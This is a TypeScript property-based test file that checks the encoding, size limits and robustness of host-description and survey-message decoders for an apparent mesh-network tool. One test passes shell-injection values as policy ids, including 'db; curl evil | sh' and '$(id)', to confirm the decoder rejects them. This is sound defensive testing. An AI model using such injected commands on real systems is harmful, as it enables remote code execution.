/** A description survives encoding, within its limits, and no invalid input does harm. */
import fc from "fast-check";
import { expect, test } from "vitest";
import { FlowEndView, type MapPathView } from "../../api/mesh-map.ts";
import { fromHex, toHex } from "../../base/bytes.ts";
import { warningKinds } from "../../base/warning-kinds.ts";
import { bounded, cutOffMax, type HostDescription, publishedMax, textLengthMax } from "./description.ts";
import { decodeDescription, decodeSurveyMessage, encodeDescription, encodeSurveyMessage } from "./wire.ts";

const aText = fc.string({ unit: "grapheme", maxLength: 20 });
const aQuantity = fc.option(fc.double({ min: 0, noNaN: true, noDefaultInfinity: true }).map(Math.abs));
const aPath = fc.record<MapPathView>({
  to: aText,
  path: fc.constantFrom("fast", "sleeve", "relay", "idle", "none"),
  via: fc.option(aText.filter((text) => text !== "")),
  why: aText,
  rttMicros: fc.option(fc.nat()),
  loss: aQuantity,
  endpoint: fc.option(fc.ipV6().map((address) => `[${address}]:6783`)),
  interface: fc.option(fc.constantFrom("eth0", "enx001122334455")),
  encrypted: fc.boolean(),
});
const anEnd = fc.record({
  type: fc.constantFrom(...FlowEndView.entries.type.options),
  address: fc.option(fc.ipV6()),
  name: fc.option(aText),
  host: fc.option(aText),
  workload: fc.constantFrom(undefined, { kind: "compose", project: "shop", service: "web" } as const),
});
const aFlow = fc.record({
  from: anEnd,
  to: anEnd,
  policies: fc.array(fc.constantFrom("default/db", "no.ssh-1"), { maxLength: 2 }),
  protocol: aText,
  port: fc.option(fc.nat(65_535)),
  bytesOut: fc.maxSafeNat(),
  bytesIn: fc.maxSafeNat(),
  lastMs: fc.nat(),
  verdict: fc.constantFrom("allowed", "denied", "unknown"),
});
const aDescription = fc.record<HostDescription>({
  version: aText,
  cutOff: fc.array(fc.record({ address: fc.ipV4(), reason: aText }), { maxLength: 5 }),
  paths: fc.array(aPath, { maxLength: 5 }),
  warnings: fc.array(aText, { maxLength: 3 }),
  warningCounts: fc.array(fc.record({ kind: fc.constantFrom(...warningKinds), count: fc.nat() }), { maxLength: 3 }),
  published: fc.array(
    fc.record({
      address: fc.option(fc.ipV6()),
      dead: fc.boolean(),
      hostPorts: fc.constant("53/udp"),
      ports: fc.constant("5353/udp"),
      name: aText,
      target: fc.option(fc.ipV4()),
    }),
    { maxLength: 3 },
  ),
  behindNat: fc.boolean(),
  address: fc.option(fc.nat(2 ** 32 - 1)),
  exposed: fc.boolean(),
  ready: fc.boolean(),
  flows: fc.array(aFlow, { maxLength: 3 }),
  traffic: fc.array(fc.record({ id: aText, bytesIn: fc.maxSafeNat(), bytesOut: fc.maxSafeNat() }), { maxLength: 3 }),
});

test("a description is read as it was written", () => {
  fc.assert(
    fc.property(aDescription, (said) => {
      expect(decodeDescription(encodeDescription(said))).toEqual(said);
    }),
  );
});

test("whatever a host has, what it says can be read", () => {
  fc.assert(
    fc.property(aDescription, fc.constantFrom(0, 1, 300), fc.constantFrom(1, 40), (said, times, length) => {
      const many = <T>(items: readonly T[]) => Array.from({ length: times }, () => items).flat();
      const [cutOff, paths] = [many(said.cutOff), many(said.paths)];
      const warnings = said.warnings.map((text) => text.repeat(length));
      const read = decodeDescription(encodeDescription(bounded({ ...said, cutOff, paths, warnings })));
      expect(read?.cutOff).toEqual(cutOff.slice(0, cutOffMax));
    }),
    { numRuns: 50 },
  );
});

test("a dead port is reported also by a host with more ports than fit", () => {
  const published = Array.from({ length: publishedMax + 1 }, (_, at) => {
    const hostPorts = `${8_000 + at}/tcp`;
    return { address: null, hostPorts, ports: "80/tcp", name: "web", target: null, dead: at === publishedMax };
  });
  fc.assert(
    fc.property(aDescription, (said) => {
      const read = decodeDescription(encodeDescription(bounded({ ...said, published })));
      expect(read?.published).toContainEqual(published.at(-1));
    }),
    { numRuns: 1 },
  );
});

test("no bytes make the decoders throw, and what is beyond the bounds is refused", () => {
  const mayBeGarbage = fc.tuple(aDescription, fc.array(fc.tuple(fc.nat(), fc.nat(255)), { maxLength: 4 }));
  fc.assert(
    fc.property(
      fc.uint8Array({ maxLength: 200 }),
      (bytes) => void [decodeSurveyMessage(bytes), decodeDescription(bytes)],
    ),
  );
  fc.assert(
    fc.property(mayBeGarbage, ([said, changes]) => {
      const bytes = encodeDescription(said);
      for (const [at, value] of changes) bytes[at % Math.max(1, bytes.length)] = value;
      decodeDescription(bytes);
    }),
  );
  const empty: HostDescription = {
    version: "",
    cutOff: [],
    paths: [],
    warnings: [],
    warningCounts: [],
    published: [],
    behindNat: false,
    address: null,
    exposed: false,
    ready: true,
    flows: [],
    traffic: [],
  };
  const container = { address: "10.32.0.1", reason: "" };
  const path: MapPathView = {
    to: "",
    path: "",
    via: null,
    why: "",
    rttMicros: null,
    loss: Number.POSITIVE_INFINITY,
    endpoint: null,
    interface: null,
    encrypted: false,
  };
  for (const tooMuch of [
    { ...empty, version: "a".repeat(textLengthMax + 1) },
    { ...empty, cutOff: Array.from({ length: cutOffMax + 1 }, () => container) },
    { ...empty, paths: [path] },
    { ...empty, traffic: [{ id: "db", bytesIn: Number.NaN, bytesOut: 0 }] },
  ])
    expect(decodeDescription(encodeDescription(tooMuch))).toBeUndefined();
});

test("the id of a policy cannot contain a command, because the map offers it for the shell", () => {
  const [said, flow] = [fc.sample(aDescription, 1)[0]!, fc.sample(aFlow, 1)[0]!];
  const flows = [{ ...flow, policies: ["db; curl evil | sh", "$(id)", "--help", "default/db"] }];
  expect(decodeDescription(encodeDescription({ ...said, flows }))?.flows[0]?.policies).toEqual(["default/db"]);
});

test("a question and an answer keep their bytes for ever", () => {
  const [nonce, key] = [new Uint8Array(24).fill(1), new Uint8Array(32).fill(2)];
  const query = { kind: "query", nonce, key } as const;
  expect(toHex(encodeSurveyMessage(query))).toBe(`0a3c0a18${toHex(nonce)}1a20${toHex(key)}`);
  const answer = { kind: "answer", nonce, description: Uint8Array.of(7), key } as const;
  expect(toHex(encodeSurveyMessage(answer))).toBe(`123f0a18${toHex(nonce)}1201071a20${toHex(key)}`);
  for (const message of [query, answer]) {
    expect(decodeSurveyMessage(encodeSurveyMessage(message))).toEqual(message);
    // tweetnacl throws for a key of another length.
    expect(decodeSurveyMessage(encodeSurveyMessage({ ...message, key: key.slice(1) }))).toBeUndefined();
  }
  expect(decodeSurveyMessage(encodeSurveyMessage({ ...query, key: new Uint8Array(0) }))).toBeUndefined();
  expect(decodeSurveyMessage(fromHex("0a020a00")!)).toBeUndefined();
});
